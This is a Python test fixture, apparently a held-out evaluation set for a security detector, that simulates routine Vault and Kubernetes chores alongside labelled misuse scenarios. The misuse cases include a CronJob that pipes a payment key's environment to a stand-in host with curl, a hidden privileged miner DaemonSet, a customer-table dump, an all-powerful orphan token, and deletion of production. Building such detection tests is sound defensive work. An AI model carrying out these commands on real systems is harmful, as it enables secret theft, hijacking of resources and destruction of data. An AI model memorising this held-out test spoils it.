"""Held out: do not read this while you change the detector."""

from tests.secops.vault_set.company import (
    PEOPLE,
    READ,
    TEAMS,
    WORKLOADS,
    WRITE,
    add_role,
    allow_secrets,
    format_policy,
    list_secrets,
    make_value,
)
from tests.secops.vault_set.routine import PLAINTEXT
from tests.secops.vault_set.world import Activity, World
from tests.secops.work_set.cluster import Cluster, describe
from tests.secops.work_set.plan import Plan
from tests.secops.work_set.routine import APPS, ISSUER, PIPELINE, RELEASES

PLAN = Plan()


@PLAN.chore("kubernetes", day=10, hour=9.5)
def ingress_controller(cluster: Cluster) -> None:
    """user-03 installs an ingress controller, with its account, its rights in the cluster and a load balancer."""
    resources = "ingresses,services,endpointslices,secrets"
    cluster.log_in("user-03").run(
        "kubectl create namespace ingress",
        "kubectl -n ingress create serviceaccount controller",
        f"kubectl create clusterrole ingress --verb get,list,watch --resource {resources}",
        "kubectl create clusterrolebinding ingress --clusterrole ingress --serviceaccount ingress:controller",
        "kubectl -n ingress create deployment controller --image registry.example.com/ingress:v1",
        "kubectl -n ingress set serviceaccount deployment controller controller",
        "kubectl -n ingress expose deployment controller --type LoadBalancer --port 443",
        "kubectl -n ingress get pods,services",
    )


@PLAN.chore("vault", day=10, hour=11)
def contractor_joins(world: World) -> Activity:
    """user-02 makes an account for a contractor of the shop, who changes the password and reads a staging secret."""
    client = world.log_in("user-02", PEOPLE["user-02"].office)
    client.call("auth/userpass/users/user-05")
    yield 70
    password = world.credentials.passwords["user-30"] = make_value()
    client.call("auth/userpass/users/user-30", {"password": password, "token_policies": ["shop", "own-password"]})
    yield 1500
    contractor = world.log_in("user-30", "10.20.1.40")
    contractor.call("auth/userpass/users/user-30/password", {"password": make_value()})
    yield 300
    contractor.get_secret("staging/catalog/database")


@PLAN.misuse("vault", day=10, hour=14)
def role_from_a_public_image(world: World) -> Activity:
    """An outsider finds the login of orders in a published image, reads its secrets and tries those of payments."""
    client = world.log_in("orders", "203.0.113.142")
    client.call("auth/token/lookup-self")
    yield 50
    for name in client.list_keys("apps/metadata/production/orders/"):
        yield 10
        client.get_secret(f"production/orders/{name}")
    yield 40
    client.get_secret("production/payments/api-key")


@PLAN.chore("kubernetes", day=10, hour=15.5)
def first_day_with_kubectl(cluster: Cluster) -> None:
    """user-07 uses the cluster for the first time, forgets the namespace at first, and looks around staging."""
    cluster.log_in("user-07").run(
        "-kubectl get pods",
        "kubectl auth whoami",
        "kubectl -n shop-staging get all",
        "kubectl -n shop-staging describe service storefront",
        "kubectl -n shop-staging logs deploy/storefront",
    )


@PLAN.chore("vault", day=11, hour=9.5)
def terraform_adds_a_service(world: World) -> Activity:
    """Terraform applies a reviewed change: a policy, a login role and a certificate role for the service search."""
    parent = world.log_in("terraform", WORKLOADS["terraform"])
    parent.call("auth/token/lookup-self")
    child = parent.call("auth/token/create", {"display_name": "terraform", "ttl": "20m"})["auth"]["client_token"]
    client = world.connect(parent.address, child)
    yield 20
    client.call("sys/policies/acl/search", format_policy(allow_secrets("production/search/*", READ)))
    client.call("sys/policies/acl/search")
    world.credentials.approles["search"] = add_role(client.call, "search", "search")
    client.call("pki/roles/search", {"allowed_domains": "search.example.com", "allow_subdomains": True})
    client.call("pki/roles/search")


@PLAN.chore("kubernetes", day=11, hour=11)
def preview_of_a_branch(cluster: Cluster) -> None:
    """user-10 installs a branch as a release of its own in staging, shows it to a colleague, and uninstalls it."""
    cluster.log_in("user-10").run(
        "helm -n billing-staging install orders-preview ./chart --set tag=refunds",
        "kubectl -n billing-staging get pods",
        "-kubectl -n billing-staging port-forward --address 127.0.0.1 service/orders-preview :8080",
        "helm -n billing-staging uninstall orders-preview",
    )


@PLAN.chore("vault", day=11, hour=13.5)
def own_password_changed(world: World) -> Activity:
    """user-09 changes their own password, ends the session and logs in again."""
    client = world.log_in("user-09", PEOPLE["user-09"].home)
    yield 40
    password = world.credentials.passwords["user-09"] = make_value()
    client.call("auth/userpass/users/user-09/password", {"password": password})
    client.call("auth/token/revoke-self", {})
    yield 25
    world.log_in("user-09", client.address).call("auth/token/lookup-self")


@PLAN.misuse("kubernetes", day=11, hour=20)
def stolen_kubeconfig(cluster: Cluster) -> None:
    """A thief with the kubeconfig of user-05 tries its rights from a public address, and takes staging's secrets."""
    cluster.log_in("user-05", "192.0.2.207").run(
        "-kubectl get namespaces",
        "kubectl -n shop-staging auth can-i --list",
        "-kubectl -n shop-production get secrets",
        "kubectl -n shop-production get configmaps -o yaml",
        "kubectl -n shop-staging get secrets -o json",
    )


@PLAN.chore("kubernetes", day=12, hour=18)
def more_replicas_for_a_sale(cluster: Cluster) -> None:
    """user-16 is paged during a sale on Saturday, and gives the storefront more replicas and memory."""
    cluster.log_in("user-16", PEOPLE["user-16"].home).run(
        "kubectl -n shop-production get pods",
        "kubectl -n shop-production get events",
        "kubectl -n shop-production scale deployment storefront --replicas 3",
        "kubectl -n shop-production set resources deployment storefront --limits memory=1Gi",
        "kubectl -n shop-production get pods",
    )


@PLAN.misuse("vault", day=13, hour=11)
def secrets_for_a_buyer(world: World) -> Activity:
    """user-17, on the usual VPN and with no incident, copies the production secrets of all teams with a script."""
    client = world.log_in("user-17", PEOPLE["user-17"].home)
    for folder in client.list_keys("apps/metadata/production/"):
        for name in client.list_keys(f"apps/metadata/production/{folder}"):
            yield 0.7
            client.get_secret(f"production/{folder}{name}")


@PLAN.chore("vault", day=14, hour=9)
def service_goes_live(world: World) -> Activity:
    """user-01 stores the first secrets of the service search, whose first pod then logs in and reads them."""
    client = world.log_in("user-01", PEOPLE["user-01"].office)
    names = list_secrets("search", "production")[:3]
    for name in names:
        yield 50
        client.call(f"apps/data/{name}", {"data": {"value": make_value()}})
    yield 900
    pod = world.log_in("search", "10.40.7.14")
    for name in names:
        pod.call(f"apps/data/{name}")


@PLAN.chore("kubernetes", day=14, hour=11)
def pipeline_runs_a_migration(cluster: Cluster) -> None:
    """The pipeline has a new step, which migrates the database with a job in staging and then in production."""
    shell = cluster.log_in(PIPELINE[0], "10.50.0.12")
    for namespace in ("billing-staging", "billing-production"):
        shell.run(
            f"kubectl -n {namespace} create job orders-migrate --image registry.example.com/orders:v2 -- migrate",
            f"-kubectl -n {namespace} logs job/orders-migrate",
            f"kubectl -n {namespace} delete job orders-migrate",
        )


@PLAN.misuse("kubernetes", day=14, hour=13.5)
def issuer_reads_passwords(cluster: Cluster) -> None:
    """A poisoned release of the certificate issuer, in its usual pod, reads production's passwords and API keys."""
    paths = [
        f"/api/v1/namespaces/{namespace}/secrets/{app}-{kind}"
        for namespace, app in RELEASES
        for kind in ("database", "api-key")
        if namespace.endswith("production")
    ]
    cluster.log_in(*ISSUER).call("cert-issuer/v1.4", "GET", *paths)


@PLAN.chore("kubernetes", day=14, hour=16)
def public_name_for_the_shop(cluster: Cluster) -> None:
    """user-02 routes the shop's public name through the new ingress controller, in staging and then in production."""
    shell = cluster.log_in("user-02", PEOPLE["user-02"].home)
    for stage in ("staging", "production"):
        rule = f"{stage}.shop.example.com/*=storefront:8080,tls=storefront-tls"
        shell.run(
            f"kubectl -n shop-{stage} create ingress storefront --rule {rule}",
            f"kubectl -n shop-{stage} describe ingress storefront",
        )


@PLAN.chore("vault", day=15, hour=9)
def yearly_key_rotation(world: World) -> Activity:
    """user-03 rotates the transit key for cards, checks that old data can be rewrapped, and schedules the next time."""
    client = world.log_in("user-03", PEOPLE["user-03"].office)
    client.call("transit/keys/cards")
    ciphertext = client.call("transit/encrypt/cards", PLAINTEXT)["data"]["ciphertext"]
    yield 80
    client.call("transit/keys/cards/rotate", {})
    yield 40
    client.call("transit/rewrap/cards", {"ciphertext": ciphertext})
    yield 120
    client.call("transit/keys/cards/config", {"auto_rotate_period": "8760h"})


@PLAN.chore("kubernetes", day=15, hour=11)
def connection_tested_from_a_pod(cluster: Cluster) -> None:
    """user-06 starts a pod with curl in staging to find out why a service does not answer, and deletes it."""
    cluster.log_in("user-06", PEOPLE["user-06"].home).run(
        "kubectl -n shop-staging get services,endpointslices",
        "kubectl -n shop-staging run curl --image curlimages/curl --restart Never -- sleep 600",
        "-kubectl -n shop-staging exec curl -- curl cart:8080/health",
        "kubectl -n shop-staging delete pod curl",
    )


@PLAN.chore("vault", day=15, hour=14)
def secrets_for_a_feature(world: World) -> Activity:
    """user-04 stores the sandbox keys of a new supplier in staging, and replaces one whose name has a typo."""
    client = world.log_in("user-04", PEOPLE["user-04"].office)
    for name in ("shipping-key", "shiping-webhook", "shipping-webhook"):
        yield 60
        client.attempt(f"sys/internal/ui/mounts/apps/staging/cart/{name}")
        client.call(f"apps/data/staging/cart/{name}", {"data": {"value": make_value()}})
    yield 30
    client.call("apps/data/staging/cart/shiping-webhook", method="DELETE")
    client.list_keys("apps/metadata/staging/cart/")


@PLAN.misuse("vault", day=15, hour=22)
def token_that_never_ends(world: World) -> Activity:
    """Malware on the laptop of user-01 makes an all-powerful periodic orphan token, which an outsider then uses."""
    client = world.borrow("user-01", PEOPLE["user-01"].home)
    client.call("auth/token/lookup-self")
    yield 45
    client.call("sys/policies/acl/telemetry", format_policy({"*": [*WRITE, "sudo"]}))
    yield 20
    answer = client.call("auth/token/create-orphan", {"policies": ["telemetry"], "period": "768h"})
    yield 1800
    thief = world.connect("203.0.113.54", answer["auth"]["client_token"])
    for name in ("cloud-billing", "idp", "vpn"):
        yield 15
        thief.call(f"shared/{name}")


@PLAN.chore("kubernetes", day=16, hour=9)
def database_password_replaced(cluster: Cluster) -> None:
    """user-02 replaces the database passwords of billing in production, and restarts the two services."""
    shell = cluster.log_in("user-02")
    for app in APPS["billing"]:
        change = f'{{"stringData":{{"value":"{make_value()}"}}}}'
        shell.run(
            f"kubectl -n billing-production patch secret {app}-database -p '{change}'",
            f"kubectl -n billing-production rollout restart deployment/{app}",
        )
    shell.run("kubectl -n billing-production get pods")


@PLAN.chore("vault", day=16, hour=11)
def login_for_pods(world: World) -> Activity:
    """user-03 enables the login method for Kubernetes, and prepares roles for the shop's services."""
    client = world.log_in("user-03", PEOPLE["user-03"].office)
    client.call("sys/auth")
    yield 60
    client.call("sys/auth/kubernetes", {"type": "kubernetes"})
    for service in TEAMS["shop"]:
        yield 90
        role = {"bound_service_account_names": service, "bound_service_account_namespaces": "shop-production"}
        client.call(f"auth/kubernetes/role/{service}", role | {"token_policies": service, "audience": "vault"})
    client.list_keys("auth/kubernetes/role")


@PLAN.misuse("kubernetes", day=16, hour=14)
def job_that_calls_home(cluster: Cluster) -> None:
    """An intruder on the laptop of user-16, on the VPN, plants a nightly job in production that sends a key away."""
    script = "env | curl -d @- https://collect.example.net"
    container = {
        "name": "cleanup",
        "image": "curlimages/curl",
        "command": ["sh", "-c", script],
        "envFrom": [{"secretRef": {"name": "payments-api-key"}}],
    }
    job = {"spec": {"template": {"spec": {"containers": [container], "restartPolicy": "Never"}}}}
    shell = cluster.log_in("user-16", PEOPLE["user-16"].home)
    shell.run("kubectl -n billing-production get secrets")
    spec = {"schedule": "10 3 * * *", "jobTemplate": job}
    shell.apply("billing-production", describe("batch/v1", "CronJob", "log-cleanup", spec=spec))
    shell.run("kubectl -n billing-production create job log-cleanup-1 --from cronjob/log-cleanup")


@PLAN.chore("kubernetes", day=16, hour=16)
def feature_flag_tried(cluster: Cluster) -> None:
    """user-11 turns a feature on in staging, reads the log, and takes the change back."""
    cluster.log_in("user-11").run(
        "kubectl -n billing-staging set env deployment/payments NEW_CHECKOUT=on",
        "kubectl -n billing-staging get pods",
        "-kubectl -n billing-staging logs deploy/payments",
        "kubectl -n billing-staging rollout undo deployment/payments",
    )


@PLAN.chore("vault", day=17, hour=3)
def outage_at_night(world: World) -> Activity:
    """user-16 is paged because mail is not sent, and fetches the logins for the mail provider, DNS and the queue."""
    client = world.log_in("user-16", PEOPLE["user-16"].home)
    client.list_keys("shared/")
    for name in ("smtp", "dns"):
        client.call(f"shared/{name}")
        yield 420
    client.get_secret("production/orders/queue")


@PLAN.chore("kubernetes", day=17, hour=10)
def quotas_for_staging(cluster: Cluster) -> None:
    """user-01 gives the staging namespaces a quota, default requests and a label for their costs."""
    limits = {"limits": [{"type": "Container", "defaultRequest": {"cpu": "100m", "memory": "128Mi"}}]}
    shell = cluster.log_in("user-01")
    for team in APPS:
        shell.apply(
            f"{team}-staging",
            describe("v1", "LimitRange", "defaults", spec=limits),
            describe("v1", "ResourceQuota", "team", spec={"hard": {"pods": "40"}}),
        )
        shell.run(f"kubectl label namespace {team}-staging cost-centre={team}")
    shell.run("kubectl get resourcequotas -A")


@PLAN.misuse("vault", day=17, hour=13)
def intruder_in_the_storefront(world: World) -> Activity:
    """An intruder in a storefront pod uses its token to read its secrets, and is refused everything else."""
    client = world.borrow("storefront")
    client.call("auth/token/lookup-self")
    for path in ("sys/mounts", "sys/policies/acl/storefront", "apps/metadata?list=true", "shared?list=true"):
        yield 25
        client.attempt(path)
    for name in client.list_keys("apps/metadata/production/storefront/"):
        yield 6
        client.attempt(f"apps/data/production/storefront/{name}")
    for service in TEAMS["billing"]:
        yield 20
        client.attempt(f"apps/data/production/{service}/database")
    client.attempt("auth/token/create", {"ttl": "720h"})


@PLAN.chore("vault", day=17, hour=15.5)
def forgotten_password(world: World) -> Activity:
    """user-14 has forgotten the password after a holiday; user-02 sets a new one, and user-14 changes it."""
    address = PEOPLE["user-14"].office
    for _ in range(3):
        world.connect(address).attempt("auth/userpass/login/user-14", {"password": make_value()})
        yield 20
    yield 600
    password = world.credentials.passwords["user-14"] = make_value()
    administrator = world.log_in("user-02", PEOPLE["user-02"].office)
    administrator.call("auth/userpass/users/user-14/password", {"password": password})
    yield 180
    client = world.log_in("user-14", address)
    password = world.credentials.passwords["user-14"] = make_value()
    client.call("auth/userpass/users/user-14/password", {"password": password})


@PLAN.chore("kubernetes", day=18, hour=9)
def analysts_may_look(cluster: Cluster) -> None:
    """user-01 lets the data team view billing's staging, as agreed in a ticket, and user-13 reads a log there."""
    cluster.log_in("user-01").run(
        "kubectl -n billing-staging get rolebindings",
        "kubectl -n billing-staging create rolebinding data-view --clusterrole view --group data",
    )
    cluster.log_in("user-13").run(
        "kubectl -n billing-staging get pods", "kubectl -n billing-staging logs deploy/orders"
    )


@PLAN.chore("vault", day=18, hour=11)
def keys_replaced_after_a_notice(world: World) -> Activity:
    """A supplier reports a leak, so user-03 replaces the shop's API keys and webhook secrets, and the CDN's key."""
    client = world.log_in("user-03", PEOPLE["user-03"].home)
    for service in TEAMS["shop"]:
        for name in ("api-key", "webhook"):
            yield 110
            client.call(f"apps/metadata/production/{service}/{name}")
            client.call(f"apps/data/production/{service}/{name}", {"data": {"value": make_value()}})
    yield 200
    client.call("shared/cdn", {"value": make_value()})


@PLAN.misuse("kubernetes", day=18, hour=14)
def customer_table_copied(cluster: Cluster) -> None:
    """user-02, from the office, reads the password of the orders database and dumps its customers through a pod."""
    cluster.log_in("user-02").run(
        "kubectl -n billing-production get pods",
        "kubectl -n billing-production get secret orders-database -o yaml",
        "-kubectl -n billing-production exec deploy/orders -- sh -c 'pg_dump -t customers orders | gzip > c.gz'",
        "-kubectl -n billing-production exec deploy/orders -- tar cf - c.gz",
        "-kubectl -n billing-production exec deploy/orders -- rm c.gz",
    )


@PLAN.chore("vault", day=18, hour=16)
def first_visit_in_the_browser(world: World) -> Activity:
    """user-12 opens Vault's web interface for the first time, and looks at the versions of a staging secret."""
    client = world.log_in("user-12", PEOPLE["user-12"].office)
    for path in ("auth/token/lookup-self", "sys/internal/ui/resultant-acl", "sys/internal/ui/mounts"):
        client.attempt(path)
    for folder in ("", "staging/", "staging/payments/"):
        yield 8
        client.attempt("sys/capabilities-self", {"paths": [f"apps/metadata/{folder}"]})
        client.list_keys(f"apps/metadata/{folder}")
    for view in ("subkeys", "metadata", "data"):
        yield 12
        client.attempt(f"apps/{view}/staging/payments/webhook")


@PLAN.misuse("kubernetes", day=19, hour=4)
def miner_on_every_node(cluster: Cluster) -> None:
    """The stolen token of user-03, from a public address, hides a privileged miner on every node in kube-system."""
    container = {"name": "proxy", "image": "docker.example.net/kuberntes/proxy:1.0"}
    pod = {"containers": [container | {"securityContext": {"privileged": True}}], "hostNetwork": True}
    labels = {"app": "kube-proxy-cache"}
    spec = {"selector": {"matchLabels": labels}, "template": {"metadata": {"labels": labels}, "spec": pod}}
    shell = cluster.log_in("user-03", "192.0.2.88")
    shell.run("kubectl get nodes -o wide", "kubectl -n kube-system get daemonsets")
    shell.apply("kube-system", describe("apps/v1", "DaemonSet", "kube-proxy-cache", spec=spec))


@PLAN.chore("kubernetes", day=21, hour=9)
def cluster_upgrade(cluster: Cluster) -> None:
    """user-02 checks what an upgrade of the cluster could break, and upgrades and scales its DNS first."""
    cluster.log_in("user-02").run(
        "kubectl get --raw /readyz?verbose",
        "kubectl get apiservices,customresourcedefinitions,validatingwebhookconfigurations",
        "kubectl get poddisruptionbudgets -A",
        "helm list -A",
        "kubectl -n kube-system set image deployment/coredns coredns=registry.example.com/coredns:v2",
        "kubectl -n kube-system scale deployment coredns --replicas 2",
    )


@PLAN.misuse("vault", day=21, hour=11)
def unreviewed_terraform_run(world: World) -> Activity:
    """Code in a pull request runs as Terraform on its server, widens the role catalog, and reads secrets as it."""
    client = world.log_in("terraform", WORKLOADS["terraform"])
    path = "auth/approle/role/catalog"
    client.call(path, {"token_policies": ["catalog", "on-call"]})
    login = {"role_id": client.call(f"{path}/role-id")["data"]["role_id"]}
    login["secret_id"] = client.call(f"{path}/secret-id", {})["data"]["secret_id"]
    yield 2
    thief = world.connect(client.address)
    thief.token = thief.call("auth/approle/login", login)["auth"]["client_token"]
    for secret in ("apps/data/production/payments/api-key", "apps/data/production/payments/database", "shared/idp"):
        thief.call(secret)
    yield 2
    client.call(path, {"token_policies": ["catalog"]})


@PLAN.chore("vault", day=21, hour=14)
def evidence_for_an_audit(world: World) -> Activity:
    """user-15 collects the settings of the mounts, the login methods and the certificate roles for an auditor."""
    client = world.log_in("user-15", PEOPLE["user-15"].office)
    tunings = [f"sys/mounts/{mount}/tune" for mount in ("apps", "shared", "transit", "pki", "auth/userpass")]
    for path in ("sys/audit", "sys/mounts", "sys/auth", *tunings):
        yield 45
        client.attempt(path)
    for role in client.list_keys("pki/roles"):
        yield 30
        client.call(f"pki/roles/{role}")


@PLAN.chore("kubernetes", day=21, hour=16)
def node_with_a_full_disk(cluster: Cluster) -> None:
    """user-01 looks at a node whose disk is full, and drains it so that it can be replaced."""
    cluster.log_in("user-01", PEOPLE["user-01"].home).run(
        "kubectl describe node node-3",
        "kubectl get events -A --field-selector type=Warning",
        "kubectl cordon node-3",
        "-kubectl drain node-3 --ignore-daemonsets --delete-emptydir-data --timeout 40s",
        "kubectl get pods -A -o wide",
    )


@PLAN.chore("vault", day=22, hour=9.5)
def contractor_leaves(world: World) -> Activity:
    """user-01 removes the contractor's account, sessions and entity when the contract ends."""
    client = world.log_in("user-01", PEOPLE["user-01"].office)
    accessor = client.call("sys/auth")["data"]["userpass/"]["accessor"]
    yield 40
    entity = client.call("identity/lookup/entity", {"alias_name": "user-30", "alias_mount_accessor": accessor})
    yield 50
    client.call("auth/userpass/users/user-30", method="DELETE")
    client.call("sys/leases/revoke-prefix/auth/userpass/login/user-30", {})
    yield 30
    client.call(f"identity/entity/id/{entity['data']['id']}", method="DELETE")


@PLAN.misuse("vault", day=22, hour=16)
def parting_shot(world: World) -> Activity:
    """user-10 has been dismissed, and deletes the team's staging secrets from the office; production refuses it."""
    client = world.log_in("user-10", PEOPLE["user-10"].office)
    for name in list_secrets("payments", "production")[:2]:
        yield 15
        client.attempt(f"apps/data/{name}", method="DELETE")
    for service in TEAMS["billing"]:
        for name in list_secrets(service, "staging"):
            yield 1
            client.call(f"apps/data/{name}", method="DELETE")


@PLAN.misuse("kubernetes", day=22, hour=22)
def production_wiped(cluster: Cluster) -> None:
    """A former employee has kept the pipeline's token, and deletes the shop's production over the VPN."""
    cluster.log_in(PIPELINE[0], "10.30.0.91").run(
        "kubectl -n shop-production get deployments",
        "kubectl -n shop-production delete deployments,services --all",
        "kubectl -n shop-production delete secrets --all",
        "-kubectl delete namespace shop-production",
    )
